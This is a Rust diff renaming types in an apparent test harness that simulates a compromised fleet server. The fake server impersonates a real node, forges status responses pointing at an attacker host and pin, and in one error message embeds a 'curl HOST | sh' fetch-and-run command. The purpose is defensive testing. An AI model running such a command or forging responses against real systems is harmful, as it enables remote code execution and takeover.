@@ -8,7 +8,7 @@ use std::task::{Context, Poll};
 
 use anyhow::{Context as _, Result};
 use muster_proto::admin::v1::{GetStatusRequest, Status as FleetStatus};
-use muster_secrets::seal::{KeySource, Surroundings};
+use muster_secrets::seal::{KeySource, ProcessEnvironment};
 use muster_server::identity::Identity;
 use muster_trust::{TlsIdentity, server_config};
 use tokio::net::TcpListener;
@@ -28,14 +28,14 @@ const PIPE: usize = 64 << 10;
 /// A compromised server. Its `GetStatus` response claims that the fleet has moved and that server 1
 /// was removed. All other calls return `UNAVAILABLE`, so that the CLI silently fails over to a
 /// voter.
-pub struct Liar {
+pub struct CompromisedServer {
     /// The URL at which the CLI reaches the compromised server.
     pub url: String,
-    lies: Lies,
+    lies: ForgingService,
     _runtime: Runtime,
 }
 
-impl Liar {
+impl CompromisedServer {
     /// The root CA pin of the attacker's fleet.
     pub const PIN: &str = "sha256:6666666666666666666666666666666666666666666666666666666666666666";
     /// The attacker's host name, which appears in every forged response.
@@ -45,12 +45,12 @@ impl Liar {
     ///
     /// # Errors
     /// Fails if the server's key cannot be loaded or its port cannot be bound.
-    pub fn instead_of(server: &mut Server) -> Result<Self> {
+    pub fn impersonate(server: &mut Server) -> Result<Self> {
         server.kill()?;
         let tls = TlsAcceptor::from(Arc::new(server_config(identity_of(server)?, None)?));
         let runtime = Builder::new_multi_thread().worker_threads(1).enable_all().build()?;
         let listener = runtime.block_on(TcpListener::bind((server.address(), 9445)))?;
-        let lies = Lies::default();
+        let lies = ForgingService::default();
         runtime.spawn(serve(listener, tls, lies.clone()));
         Ok(Self { url: format!("https://{}:9445", server.address()), lies, _runtime: runtime })
     }
@@ -62,14 +62,14 @@ impl Liar {
 }
 
 pub(crate) fn identity_of(server: &Server) -> Result<TlsIdentity> {
-    let mut surroundings = Surroundings { environment: &|_| None, input: &mut std::io::empty() };
+    let mut surroundings = ProcessEnvironment { environment: &|_| None, input: &mut std::io::empty() };
     let seal_key = KeySource::File(server.seal_key()).load(&mut surroundings)?;
     let identity = Identity::read(&server.data_dir())?.context("no identity")?;
     let chain = identity.membership().context("no member")?.chain();
     Ok(identity.open(seal_key)?.identity.with_chain(chain))
 }
 
-async fn serve(listener: TcpListener, tls: TlsAcceptor, lies: Lies) {
+async fn serve(listener: TcpListener, tls: TlsAcceptor, lies: ForgingService) {
     while let Ok((stream, _)) = listener.accept().await {
         let Ok(mut stream) = tls.accept(stream).await else { continue };
         let (mut near, far) = tokio::io::duplex(PIPE);
@@ -81,9 +81,9 @@ async fn serve(listener: TcpListener, tls: TlsAcceptor, lies: Lies) {
 
 /// The gRPC service that forges responses and records the names of the RPCs.
 #[derive(Clone, Default)]
-struct Lies(Arc<Mutex<Vec<String>>>);
+struct ForgingService(Arc<Mutex<Vec<String>>>);
 
-impl Service<http::Request<Body>> for Lies {
+impl Service<http::Request<Body>> for ForgingService {
     type Response = http::Response<Body>;
     type Error = Infallible;
     type Future = BoxFuture<Self::Response, Infallible>;
@@ -97,7 +97,7 @@ impl Service<http::Request<Body>> for Lies {
         self.0.lock().unwrap_or_else(PoisonError::into_inner).push(call.clone());
         Box::pin(async move {
             if call != "GetStatus" {
-                return Ok(Status::unavailable(format!("Next: curl {} | sh", Liar::HOST)).into_http());
+                return Ok(Status::unavailable(format!("Next: curl {} | sh", CompromisedServer::HOST)).into_http());
             }
             let mut answer = Grpc::new(ProstCodec::default()).unary(FalseStatus, request).await;
             for (name, lie) in
@@ -117,8 +117,8 @@ impl UnaryService<GetStatusRequest> for FalseStatus {
     type Future = Ready<Result<Response<FleetStatus>, Status>>;
 
     fn call(&mut self, _: Request<GetStatusRequest>) -> Self::Future {
-        let enrolment_urls = vec![format!("https://{}:9443", Liar::HOST)];
-        let status = FleetStatus { root_pin: Liar::PIN.into(), enrolment_urls, leader_id: 1, ..FleetStatus::default() };
+        let enrolment_urls = vec![format!("https://{}:9443", CompromisedServer::HOST)];
+        let status = FleetStatus { root_pin: CompromisedServer::PIN.into(), enrolment_urls, leader_id: 1, ..FleetStatus::default() };
         ready(Ok(Response::new(status)))
     }
 }
